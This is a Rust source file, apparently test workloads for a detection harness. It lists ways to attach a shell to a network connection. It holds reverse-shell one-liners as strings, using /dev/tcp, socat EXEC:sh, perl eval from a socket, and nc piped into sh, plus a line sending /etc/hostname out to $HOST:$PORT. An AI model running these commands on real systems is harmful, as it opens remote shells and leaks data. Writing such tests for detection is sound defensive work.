//! Ways to connect a shell to the network. The shell command `way remote` provides the other end of
//! the connection, in a private network.

use crate::harness::workloads::attack_steps::{AttackStep, step};

const REDIRECTED: &str = "Standard streams redirected to a network connection";
const STARTED: &str = "Shell attached to a network connection";
const RELAY: &str = "Command execution via a network relay tool";
const PIPED: &str = "Interactive shell without a terminal";

pub(super) const STEPS: &[AttackStep] = &[
    step("dup", REDIRECTED, "way remote 'way shell_by dup'"),
    step("dup2", REDIRECTED, "way remote 'way shell_by dup2'"),
    step("dup3", REDIRECTED, "way remote 'way shell_by dup3'"),
    step("fcntl", REDIRECTED, "way remote 'way shell_by fcntl'"),
    step(
        "fcntl-cloexec",
        REDIRECTED,
        "way remote 'way shell_by fcntl_cloexec'",
    ),
    step("socket", STARTED, "way remote 'way shell_by socket'"),
    step("accept", STARTED, "way remote 'way shell_by accept'"),
    step(
        "pidfd-getfd",
        STARTED,
        "way remote 'way shell_by pidfd_getfd'",
    ),
    step(
        "scm-rights",
        STARTED,
        "way remote 'way shell_by scm_rights'",
    ),
    step("io-uring", STARTED, "way remote 'way shell_by io_uring'"),
    step("socketpair", PIPED, "way remote 'way shell_by socketpair'"),
    step(
        "dev-tcp",
        STARTED,
        "way remote 'busybox sh < /dev/tcp/$HOST/$PORT'",
    ),
    step(
        "interpreter",
        STARTED,
        "way remote 'perl < /dev/tcp/$HOST/$PORT'",
    ),
    step(
        "loop",
        STARTED,
        r#"way remote "exec 5<> /dev/tcp/\$HOST/\$PORT; read -r line <&5; id >&5; true""#,
    ),
    step(
        "inline-code",
        STARTED,
        r#"way remote "perl -e 'eval <STDIN>' < /dev/tcp/\$HOST/\$PORT""#,
    ),
    step(
        "one-way",
        "File contents redirected to a network connection",
        "way remote 'cat /etc/hostname > /dev/tcp/$HOST/$PORT'",
    ),
    step("socat", RELAY, "way remote 'socat TCP:$HOST:$PORT EXEC:sh'"),
    step(
        "named-pipe",
        RELAY,
        "mkfifo f; way remote 'sh < f | nc -N $HOST $PORT > f'",
    ),
    step(
        "pipe",
        PIPED,
        "way remote 'nc -d $HOST $PORT | busybox sh -i'",
    ),
];
